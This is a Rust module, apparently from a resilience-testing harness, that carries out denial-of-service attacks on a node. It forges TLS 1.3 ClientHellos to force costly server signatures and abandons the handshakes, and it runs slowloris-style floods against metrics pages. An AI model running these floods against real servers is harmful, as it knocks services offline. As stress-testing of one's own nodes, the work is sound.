//! Attacks that need no gRPC call: on TLS handshakes and on the metrics pages.

use super::attacks::{FLOODERS, Target};
use super::frames::connect;
use std::time::Duration;
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::task::JoinSet;
use tokio::time::{Instant, interval, timeout_at};

/// A TLS extension.
fn extension(kind: u16, body: &[u8]) -> Vec<u8> {
    let length = u16::try_from(body.len()).unwrap_or(u16::MAX).to_be_bytes();
    [&kind.to_be_bytes()[..], &length, body].concat()
}

/// A TLS 1.3 ClientHello (RFC 8446, 4.1.2) with a made-up key share. It makes the server compute a signature.
pub(super) fn client_hello() -> Vec<u8> {
    let share = [&[0, 0x24, 0, 0x1d, 0, 0x20][..], &[9; 32]].concat();
    let extensions = [
        extension(43, &[2, 3, 4]),
        extension(10, &[0, 2, 0, 0x1d]),
        extension(13, &[0, 8, 4, 3, 8, 7, 8, 4, 4, 1]),
        extension(51, &share),
        extension(16, &[0, 3, 2, b'h', b'2']),
    ]
    .concat();
    let length = u16::try_from(extensions.len()).unwrap_or(u16::MAX).to_be_bytes();
    let body = [&[3, 3][..], &[7; 32], &[0], &[0, 2, 0x13, 1], &[1, 0], &length, &extensions].concat();
    let length = u16::try_from(body.len()).unwrap_or(u16::MAX);
    let message = [&[1, 0][..], &length.to_be_bytes(), &body].concat();
    [&[0x16, 3, 1][..], &(length + 4).to_be_bytes(), &message].concat()
}

/// Begins handshakes, waits for the signed answer and leaves.
pub(super) async fn handshakes(target: &Target) -> String {
    let mut tasks = JoinSet::new();
    for flooder in 0..FLOODERS as usize {
        let target = target.clone();
        tasks.spawn(async move {
            let (mut begun, mut answered, hello) = (0_u64, 0_u64, client_hello());
            let (ports, mut next) = (&target.rpc, flooder);
            while Instant::now() < target.until {
                let port = ports[next % ports.len()];
                next += 1;
                let Ok(mut stream) = connect(port, target.from).await else { continue };
                begun += 1;
                let signed = async {
                    stream.write_all(&hello).await?;
                    stream.read_exact(&mut [0; 256]).await
                };
                answered += u64::from(matches!(timeout_at(target.until, signed).await, Ok(Ok(_))));
            }
            (begun, answered)
        });
    }
    let (mut begun, mut answered) = (0, 0);
    while let Some(done) = tasks.join_next().await {
        let (more, signed) = done.unwrap_or_default();
        (begun, answered) = (begun + more, answered + signed);
    }
    format!("{begun} handshakes begun, {answered} answered, none ended")
}

/// Repetitions in one write. Single writes would cost the attacker more than the node.
const PAGES_AT_ONCE: usize = 500;

/// Sends HTTP requests for metrics slowly, with endless headers, or without reading the responses.
pub(super) async fn slow_pages(target: &Target) -> String {
    let mut tasks = JoinSet::new();
    for number in 0..target.streams as usize {
        let (port, until, from) = (target.pages[number % target.pages.len()], target.until, target.from);
        tasks.spawn(async move {
            let Ok(mut stream) = connect(port, from).await else { return false };
            let mut slowly = interval(Duration::from_millis(500));
            let talk = async {
                match number % 3 {
                    0 => loop {
                        stream.write_all(b"G").await?;
                        slowly.tick().await;
                    },
                    1 => {
                        stream.write_all(b"GET /metrics HTTP/1.1\r\n").await?;
                        let headers = b"x: yyyyyyyyyyyyyyyyyyyyyyyyyyyyyyyy\r\n".repeat(PAGES_AT_ONCE);
                        loop {
                            stream.write_all(&headers).await?;
                        }
                    }
                    _ => {
                        let requests = b"GET /metrics HTTP/1.1\r\nhost: x\r\n\r\n".repeat(PAGES_AT_ONCE);
                        loop {
                            stream.write_all(&requests).await?;
                        }
                    }
                }
            };
            let ended: Result<std::io::Result<()>, _> = timeout_at(until, talk).await;
            ended.is_err()
        });
    }
    let (mut all, mut open) = (0, 0);
    while let Some(done) = tasks.join_next().await {
        all += 1;
        open += usize::from(done.unwrap_or(false));
    }
    format!("{all} slow readers of pages, {open} open at the end")
}
